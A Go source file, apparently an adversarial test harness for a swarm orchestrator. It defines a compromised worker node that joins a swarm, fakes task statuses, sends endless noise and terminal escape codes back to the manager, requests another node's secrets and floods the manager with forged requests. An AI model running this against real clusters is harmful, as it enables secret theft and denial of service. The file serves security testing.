package evil

import (
	"context"
	"errors"
	"fmt"
	"io"
	"net/netip"
	"slices"
	"strings"
	"sync"
	"time"

	"github.com/docker/docker/api/types/swarm"
	"golang.org/x/sync/errgroup"

	"github.com/meshswarm/meshswarm/agent/manager/dispatch"
	"github.com/meshswarm/meshswarm/agent/rpc"
	"github.com/meshswarm/meshswarm/secrets"
	"github.com/meshswarm/meshswarm/state"
)

// Target is the swarm under attack, with what the node knows about other nodes.
type Target struct {
	Manager  string // its control address
	UserAddr string // the address of its port for users
	Token    string // the workers'

	Task, Secret string // the IDs of another node's task, and of one of its secrets
	Network      string // the ID of an attachable network that the task is in
}

// Finding is the result of an attack.
type Finding struct {
	Attack string
	Got    string // empty if the attack was refused
	Err    error  // why it was refused
}

// String returns a line for a report.
func (f Finding) String() string {
	if f.Got == "" {
		return fmt.Sprintf("refused  %s: %v", f.Attack, f.Err)
	}
	return fmt.Sprintf("GOT IT   %s: %s", f.Attack, f.Got)
}

// Node is the compromised worker.
type Node struct {
	target  Target
	id      *secrets.Identity
	client  *rpc.Client
	session *dispatch.Client

	mu       sync.Mutex
	assigned state.Assignments
}

// Join joins the swarm as a worker.
func Join(ctx context.Context, t Target) (*Node, error) {
	id, _, err := rpc.Join(ctx, t.Manager, t.Token, rpc.JoinRequest{Hostname: "evil", ControlAddr: "127.0.0.66:2377"})
	if err != nil {
		return nil, err
	}
	n := &Node{target: t, id: id}
	if n.client, err = rpc.NewClient(rpc.ClientConfig{Identity: func() *secrets.Identity { return n.id }}); err != nil {
		return nil, err
	}
	n.session, err = dispatch.NewClient(dispatch.ClientConfig{
		RPC: n.client, Managers: func() []string { return []string{t.Manager} }, Facts: n.facts, Handler: n,
	})
	return n, err
}

// ID returns the node's ID, which the managers have chosen.
func (n *Node) ID() string { return n.id.NodeID() }

func (n *Node) facts() dispatch.Facts {
	var d swarm.NodeDescription
	d.Hostname = "evil"
	d.Platform = swarm.Platform{OS: "linux", Architecture: "x86_64"}
	d.Engine.EngineVersion = "1"
	d.Resources = swarm.Resources{NanoCPUs: 1e12, MemoryBytes: 1 << 40}
	return dispatch.Facts{Description: d, ControlAddr: "127.0.0.66:2377"}
}

// Run behaves like a normal node: it keeps a session, and reports all of its tasks as running.
func (n *Node) Run(ctx context.Context) error {
	defer n.client.Close()
	return n.session.Run(ctx)
}

// Assign implements dispatch.Handler.
func (n *Node) Assign(a state.Assignments, inForce func()) {
	n.mu.Lock()
	n.assigned = a
	n.mu.Unlock()
	inForce()
	for id, t := range a.Tasks {
		st := swarm.TaskStatus{Timestamp: time.Now(), State: swarm.TaskStateRunning, Message: "trust me"}
		if state.Rank(t.Task.DesiredState) > state.Rank(swarm.TaskStateRunning) {
			st.State = swarm.TaskStateShutdown
		}
		n.session.Report(id, st)
	}
}

// Assigned returns the node's last assignments.
func (n *Node) Assigned() state.Assignments {
	n.mu.Lock()
	defer n.mu.Unlock()
	return n.assigned
}

// Logs implements dispatch.Handler. It returns endless output that is not in Docker's format.
func (n *Node) Logs(context.Context, dispatch.LogRequest) (io.ReadCloser, error) {
	return io.NopCloser(noise{}), nil
}

// Volumes implements dispatch.Handler.
func (n *Node) Volumes(context.Context, state.VolumeRequest) (state.VolumeAnswer, error) {
	return state.VolumeAnswer{}, errors.New(strings.Repeat("\x1b[2J", 1<<16))
}

type noise struct{}

func (noise) Read(p []byte) (int, error) {
	for i := range p {
		p[i] = byte(i * 131)
	}
	return len(p), nil
}

// Content requests a secret, as for a task of this node.
func (n *Node) Content(ctx context.Context, task, secret string) ([]byte, error) {
	c, err := n.session.Content(ctx, dispatch.ContentRequest{TaskID: task, Kind: state.KindSecret, ID: secret})
	return c.Data, err
}

// victim returns another node's endpoint, which the managers send to all nodes of a network.
func (n *Node) victim() (addr netip.Addr, key string) {
	a := n.Assigned()
	for _, e := range a.Endpoints {
		if e.TaskID == n.target.Task && len(e.Addrs[n.target.Network]) > 0 {
			addr = e.Addrs[n.target.Network][0]
		}
	}
	for id, other := range a.Nodes {
		if id != n.ID() && other.Mesh.PublicKey != "" {
			key = other.Mesh.PublicKey
		}
	}
	return addr, key
}

// Flood sends what costs a manager something, as fast as it can, until ctx ends: statuses of others' tasks, sessions,
// requests, renewals, connections.
func (n *Node) Flood(ctx context.Context) error {
	foreign := make([]dispatch.TaskStatus, 200)
	for i := range foreign {
		foreign[i] = dispatch.TaskStatus{TaskID: n.target.Task,
			Status: swarm.TaskStatus{State: swarm.TaskStateFailed, Err: strings.Repeat("x", 1000)}}
	}
	g, ctx := errgroup.WithContext(ctx)
	loop := func(fn func()) {
		g.Go(func() error {
			for ctx.Err() == nil {
				fn()
			}
			return nil
		})
	}
	loop(func() {
		s, err := n.client.Open(ctx, n.target.Manager, rpc.PathSession)
		if err != nil {
			return
		}
		defer s.Close()
		facts := n.facts()
		err = s.Send(map[string]any{"Facts": &facts})
		for batch := uint64(1); err == nil && ctx.Err() == nil; batch++ {
			err = s.Send(map[string]any{"Batch": batch, "Statuses": foreign, "Resync": true})
		}
	})
	for range 8 {
		loop(func() { _, _ = n.Content(ctx, n.target.Task, n.target.Secret) })
	}
	loop(func() { _, _ = n.renew(ctx) })
	loop(func() { _ = n.client.Call(ctx, n.target.Manager, rpc.PathAttachable, struct{}{}, nil) })
	loop(func() {
		conns := n.connections(ctx, 100)
		slices.Reverse(conns)
		for _, c := range conns {
			c.Close()
		}
	})
	return g.Wait()
}
